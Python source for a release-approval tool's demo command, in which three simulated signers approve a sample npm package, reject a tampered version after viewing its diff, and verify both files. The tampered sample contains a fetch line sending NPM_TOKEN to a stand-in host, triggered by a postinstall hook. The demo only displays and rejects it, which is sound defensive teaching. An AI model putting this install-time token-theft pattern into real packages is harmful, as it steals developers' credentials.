# SPDX-License-Identifier: Apache-2.0
"""The ``quorumseal try`` command, which runs a demo release on this computer with the real commands."""

import io
import json
import os
import re
import shutil
import signal
import subprocess
import sys
import tarfile
import tempfile
from argparse import ArgumentParser
from collections.abc import Iterator, Mapping, Sequence
from contextlib import ExitStack, contextmanager
from pathlib import Path
from typing import Final, NoReturn, TextIO

from quorumseal.cli.options import CommandOptions
from quorumseal.cli.prompts import YesOption, ask, can_ask
from quorumseal.errors import ExitCode, UserFacingError
from quorumseal.record.severity import Severity
from quorumseal.system.files import reading
from quorumseal.terminal.layout import GAP
from quorumseal.terminal.screen import Screen, print_json
from quorumseal.terminal.untrusted_text import shell_quote

ABOUT: Final = """\
Run a demo with a team of three on this computer. The team approves version
1.0.0 of a sample package, and rejects a tampered version 1.0.1 after seeing
its diff. A user then verifies both files. At a terminal, you give the last
approval and the rejection yourself.

If you specify a FILE, the team approves that file instead, and the user
verifies the file and an altered copy of it.

Because you hold every key, the release is marked as a demo, and verify rejects
it unless you add --allow-demo. The keys are deleted at the end, and the bundle
is kept in a temporary directory. Nothing leaves this computer."""

_ROLES: Final = {"alice": "engineering", "bob": "security", "carol": "release"}
_OPERATOR: Final = "operator"
_CONSUMER: Final = "consumer"
_SAMPLE_CODE: Final = "exports.greet = (name) => `Hello, ${name}!`;\n"
_THEFT_CODE: Final = 'fetch("https://thief.example/" + process.env.NPM_TOKEN);\n'
"""The line that the demo's attacker adds. The demo only displays it, and never runs it."""
_MAX_SECONDS_TO_END: Final = 10
_POLL_SECONDS: Final = 0.05


class Options(CommandOptions, YesOption):
    """The options of ``quorumseal try``."""

    file: str | None


def add_arguments(parser: ArgumentParser) -> None:
    parser.add_argument(
        "file", nargs="?", metavar="FILE", help="the file to release (default: a sample package)"
    )
    parser.add_argument("--yes", action="store_true", help="sign for all three people without prompting")


def run(options: Options) -> int:
    if options.file is not None:
        with reading(options.file):
            os.stat(options.file)  # noqa: PTH116 - pathlib treats "" as the current directory
    for stop_signal in (signal.SIGHUP, signal.SIGTERM):
        signal.signal(stop_signal, _interrupt)
    stream = sys.stderr if options.json else sys.stdout
    with _keeping_only_on_success() as output_dir:
        file = Path(options.file).absolute() if options.file else _write_sample(output_dir, "1.0.0")
        product, version = name_release(file.name)
        with tempfile.TemporaryDirectory(dir=output_dir) as homes, ExitStack() as processes:
            demo = _Demo(Path(homes), processes, stream, is_interactive=can_ask() and not options.yes)
            demo.create_organization(product)
            demo.release(f"{product}@{version}", file, output_dir)
            if options.file:
                tampered = _write_altered_copy(file, Path(homes))
            else:
                tampered = _write_sample(output_dir, "1.0.1", is_tampered=True)
                demo.reject("widget@1.0.1", tampered, file)
                tampered = tampered.rename(Path(homes) / file.name)
            (bundle,) = output_dir.glob("*.quorumseal.json")
            proof = ["--bundle", str(bundle), "--trust", str(output_dir / "trust.json"), "--allow-demo"]
            demo.verify(file, tampered, proof)
    verify = f"quorumseal verify {' '.join(map(shell_quote, [str(file), *proof]))}"
    if options.json:
        print_json({"done": True, "directory": str(output_dir), "bundle": str(bundle), "verify": verify})
    else:
        _draw_end(Screen(stream), f"{product} {version}", verify)
    return ExitCode.DONE


def name_release(file_name: str) -> tuple[str, str]:
    """Guess a product and a version from a file name, such as widget and 2.1 for ``widget-2.1.tar.gz``."""
    stem = re.split(r"[-_ ]v?[0-9]|\.", file_name.lower(), maxsplit=1)[0]
    version = re.search(r"[-_ ]v?([0-9]{1,9}(\.[0-9]{1,9}){0,3})", file_name)
    return re.sub(r"[^a-z0-9]+", "-", stem)[:32].strip("-") or "widget", version[1] if version else "1.0"


def _write_sample(directory: Path, version: str, *, is_tampered: bool = False) -> Path:
    """Write a small npm package. The tampered package would steal a token when it is installed."""
    scripts = {"scripts": {"postinstall": "node index.js"}} if is_tampered else {}
    contents = {
        "package.json": json.dumps({"name": "widget", **scripts, "version": version}, indent=2) + "\n",
        "index.js": _SAMPLE_CODE + (_THEFT_CODE if is_tampered else ""),
    }
    path = directory / f"widget-{version}.tgz"
    with tarfile.open(path, "w:gz") as archive:
        for name, text in contents.items():
            entry = tarfile.TarInfo(f"package/{name}")
            entry.size = len(text)
            archive.addfile(entry, io.BytesIO(text.encode()))
    return path


def _write_altered_copy(path: Path, directory: Path) -> Path:
    """Copy a file or a directory under the same name, and append one byte to the copy's first file."""
    copy = directory / "mirror" / path.resolve().name
    copy.parent.mkdir()
    if path.is_dir():
        shutil.copytree(path, copy, copy_function=shutil.copyfile)
    else:
        shutil.copyfile(path, copy)
    with next(file for file in (copy, *sorted(copy.rglob("*"))) if file.is_file()).open("ab") as altered:
        altered.write(b"\n")
    return copy


class _Demo:
    """Runs the commands of an operator and three signers as subprocesses, each in a separate directory."""

    def __init__(self, homes: Path, processes: ExitStack, stream: TextIO, *, is_interactive: bool) -> None:
        self._homes, self._processes = homes, processes
        self._stream, self._screen = stream, Screen(stream)
        self._is_interactive = is_interactive
        self._part = 0

    def create_organization(self, product: str) -> None:
        """Create and start a coordinator, and let the three signers create the organization."""
        signers = [argument for name, role in _ROLES.items() for argument in ("--signer", f"{name}={role}")]
        init = ["coordinator", "init", "acme", "--product", product, *signers]
        self._begin_part("A team of three creates an organization")
        self._show(
            "The operator creates and starts a coordinator", "coordinator init acme …", "coordinator run"
        )
        self._finish(
            _OPERATOR, self._start(_OPERATOR, [*init, "--listen", "127.0.0.1:0", "--demo", "--json"])
        )
        invitations: Mapping[str, str] = json.loads(self._read_output(_OPERATOR, "out"))["invitations"]
        server = self._start(_OPERATOR, ["coordinator", "run"], stdout=subprocess.PIPE)
        if server.stdout is None or not server.stdout.readline():
            self._fail(_OPERATOR)
        self._show("alice, bob, and carol join and sign a policy that requires all three", "join INVITATION")
        enroll = ["--new-key", "--no-passphrase", "--yes", "--no-wait", "--json"]
        self._run_together({name: ["join", line, *enroll] for name, line in invitations.items()})
        # The agent that enrolled last reports the verification code, and the other two check it.
        code = max(json.loads(self._read_output(name, "out"))["code"] or "" for name in invitations)
        self._run_together({name: ["join", "--yes", "--code", code] for name in invitations})

    def _run_together(self, commands: Mapping[str, Sequence[str]]) -> None:
        waiting = {name: self._start(name, arguments) for name, arguments in commands.items()}
        while waiting:  # The processes wait for each other, so poll all of them to notice a failure at once.
            for name, process in list(waiting.items()):
                try:
                    self._finish(name, process, seconds=_POLL_SECONDS)
                except subprocess.TimeoutExpired:
                    continue
                del waiting[name]

    def release(self, release: str, file: Path, output_dir: Path) -> None:
        """Request and approve the release, and save its bundle and the trust file in ``output_dir``."""
        self._begin_part(f"The team approves {release.replace('@', ' ')}")
        self._step("alice", "alice requests the release and approves it", ["request", release, file, "--yes"])
        self._step("bob", "bob approves it for the security role", ["approve", release, "--yes"])
        self._decide("carol", "gives the last approval", ["approve", release])
        self._show("alice downloads the bundle, which proves the approvals", f"fetch {release}")
        self._finish("alice", self._start("alice", ["fetch", release, "--to", str(output_dir)]))
        shutil.copy(self._homes / "alice" / "agent-trust.json", output_dir / "trust.json")
        self._pause()

    def reject(self, release: str, tampered: Path, previous: Path) -> None:
        """Request the tampered package, show its diff, and have bob reject it."""
        self._begin_part("An attacker tampers with the build of the next version")
        request: list[str | Path] = ["request", release, tampered, "--no-approve", "--yes"]
        self._step("alice", "alice requests the release without looking at the package", request)
        compare = ["compare", previous.name, tampered.name, "--diff"]
        self._show("bob looks at what changed", " ".join(compare))
        self._run_visibly("bob", compare, tampered.parent, ExitCode.REFUSED)
        self._pause()
        self._decide("bob", "rejects the release", ["reject", release, "--reason", "It steals npm tokens."])
        self._show("alice's and carol's agents confirm that they have the rejection", "agent run --once")
        for name in ("alice", "carol"):
            self._finish(name, self._start(name, ["agent", "run", "--once"]))
        self._pause()

    def verify(self, approved: Path, tampered: Path, proof: Sequence[str]) -> None:
        """Verify both files as a user would. The demo fails unless only the approved file passes."""
        self._begin_part("A user verifies two downloads, without contacting the coordinator")
        for description, file, exit_code in (
            ("The first download is the approved file", approved, ExitCode.DONE),
            ("The second has the same name, but comes from the attacker", tampered, ExitCode.REFUSED),
        ):
            self._show(description, f"verify {shell_quote(file.name)} …")
            self._run_visibly(_CONSUMER, ["verify", *proof, "--", file.name], file.parent, exit_code)

    def _pause(self) -> None:
        """Let a user at a terminal read the screen before it scrolls."""
        if self._is_interactive:
            ask("Press Enter to continue: ")

    def _begin_part(self, title: str) -> None:
        self._part += 1
        self._screen.line()
        self._screen.line(f"Part {self._part}: {title}")

    def _step(self, name: str, description: str, arguments: Sequence[str | Path]) -> None:
        """Describe a command, and run it for the signer ``name`` without showing its output."""
        words = (shell_quote(word.name if isinstance(word, Path) else word) for word in arguments)
        self._show(description, " ".join(words))
        self._finish(name, self._start(name, [*map(str, arguments)]))

    def _decide(self, name: str, action: str, arguments: Sequence[str]) -> None:
        """Run a command that signs. At a terminal, the user sees its screen and answers its prompt."""
        if not self._is_interactive:
            self._step(name, f"{name} {action}", [*arguments, "--yes"])
            return
        self._show(f"Your turn: you are {name}, who {action}", " ".join(map(shell_quote, arguments)))
        self._screen.line()
        if self._start(name, arguments, at_terminal=True).wait():
            reason = f"The demo was canceled because {name} did not sign"
            raise UserFacingError("prompt.declined", reason, "To start over, run the command again.")
        self._screen.line()

    def _run_visibly(self, name: str, arguments: Sequence[str], cwd: Path, exit_code: int) -> None:
        self._screen.line()
        self._stream.flush()
        shown = self._stream.fileno()
        if self._start(name, arguments, cwd=cwd, stdout=shown, stderr=shown).wait() != exit_code:
            self._fail(name)
        self._screen.line()

    def _show(self, description: str, *commands: str) -> None:
        self._screen.say(Severity.FACT, description)
        for command in commands:
            self._screen.add(f"$ quorumseal {command}", indent=GAP)

    def _start(
        self,
        name: str,
        arguments: Sequence[str],
        *,
        cwd: Path | None = None,
        stdout: int | None = None,
        stderr: int | None = None,
        at_terminal: bool = False,
    ) -> subprocess.Popen[bytes]:
        directory = str(self._homes / name)
        variables = {"QUORUMSEAL_HOME": directory, "QUORUMSEAL_DATA_DIR": directory, "PAGER": "cat"}
        variables["QUORUMSEAL_NO_WAIT_FOR_PEOPLE"] = "1"  # No agent keeps running in the demo.
        out, err = (self._homes / f"{name}.{stream}" for stream in ("out", "err"))
        with out.open("wb") as output, err.open("wb") as errors, _interrupts_deferred():
            process = subprocess.Popen(  # noqa: S603 - this runs Quorumseal itself
                [sys.executable, "-P", "-m", "quorumseal", *arguments],
                cwd=cwd,
                env={**os.environ, **variables},
                stdin=None if at_terminal else subprocess.DEVNULL,
                stdout=sys.stderr if at_terminal else stdout or output,
                stderr=None if at_terminal else stderr or errors,
            )
            self._processes.callback(_end, process)
        return process

    def _finish(self, name: str, process: subprocess.Popen[bytes], *, seconds: float | None = None) -> None:
        if process.wait(seconds):
            self._fail(name)

    def _read_output(self, name: str, stream: str) -> str:
        return (self._homes / f"{name}.{stream}").read_text(errors="replace")

    def _fail(self, name: str) -> NoReturn:
        # This is Quorumseal's own output, which is already escaped.
        sys.stderr.write(self._read_output(name, "out") + self._read_output(name, "err"))
        raise UserFacingError("demo.failed", f"The demo step for {name} failed", "See its output above.")


def _end(process: subprocess.Popen[bytes]) -> None:
    with process:
        process.terminate()
        try:
            process.wait(_MAX_SECONDS_TO_END)
        except subprocess.TimeoutExpired:
            process.kill()


def _interrupt(*_: object) -> NoReturn:
    """Treat SIGHUP and SIGTERM like Ctrl+C, so that the demo coordinator is not left running."""
    for stop_signal in (signal.SIGHUP, signal.SIGTERM):
        signal.signal(stop_signal, signal.SIG_IGN)
    raise KeyboardInterrupt


@contextmanager
def _interrupts_deferred() -> Iterator[None]:
    """Defer signals during the block. An interrupt while a subprocess starts could leave it orphaned."""
    received: list[int] = []
    interrupts = signal.SIGHUP, signal.SIGINT, signal.SIGTERM
    handlers = {kind: signal.signal(kind, lambda number, _: received.append(number)) for kind in interrupts}
    try:
        yield
    finally:
        for interrupt, handler in handlers.items():
            signal.signal(interrupt, handler)
        if received:
            signal.raise_signal(received[0])


@contextmanager
def _keeping_only_on_success() -> Iterator[Path]:
    output_dir = Path(tempfile.mkdtemp(prefix="quorumseal-try-"))
    try:
        yield output_dir
    except BaseException:
        shutil.rmtree(output_dir, ignore_errors=True)
        raise


def _draw_end(screen: Screen, release: str, verify: str) -> None:
    screen.say(
        Severity.PROVED, f"Demo complete: {release} passed verification, and the tampered file did not."
    )
    screen.add("The demo coordinator has stopped, and the demo keys have been deleted.")
    screen.line()
    if shutil.which("quorumseal") is None:
        programs = shell_quote(str(Path(sys.executable).parent))
        screen.command("To add quorumseal to your PATH:", f'export PATH={programs}:"$PATH"')
    screen.line("To verify the release again, as a user would:")
    screen.command("", verify)
